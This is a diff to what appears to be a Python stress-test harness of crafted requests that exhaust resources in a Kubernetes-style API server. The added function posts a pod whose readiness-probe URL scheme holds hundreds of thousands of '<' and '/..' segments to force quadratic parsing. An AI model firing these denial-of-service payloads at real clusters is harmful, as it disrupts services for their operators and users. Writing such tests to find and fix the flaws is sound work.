@@ -1,4 +1,4 @@
-"""Attacks with international host names. The time to convert one grows with the square of its length."""
+"""Attacks with URLs that are slow to parse. The time to convert an international host name grows with the square of its length."""
 
 import json
 import time
@@ -21,6 +21,15 @@ def hosts_of_probes(attacker):
         attacker.ask("POST", PODS, json.dumps(named(f"p{number}", spec=spec), ensure_ascii=False))
     expect(attacker.codes[201] >= 30, "too few pods were accepted")
     time.sleep(10)
+
+
+def url_in_the_scheme_of_a_probe(attacker):
+    """For each `..` at the start of a path, the parser reads the user's name again."""
+    spec = pod_spec(nodeName=f"n{attacker.leader}")
+    scheme = "http://" + "<" * 700_000 + "@a" + "/.." * 250_000 + "#"
+    spec["containers"][0]["readinessProbe"] = {"periodSeconds": 1, "httpGet": {"scheme": scheme, "port": 80}}
+    attacker.ask("POST", PODS, named("p", spec=spec))
+    time.sleep(5)
 
 
 def hosts_of_webhooks(attacker):
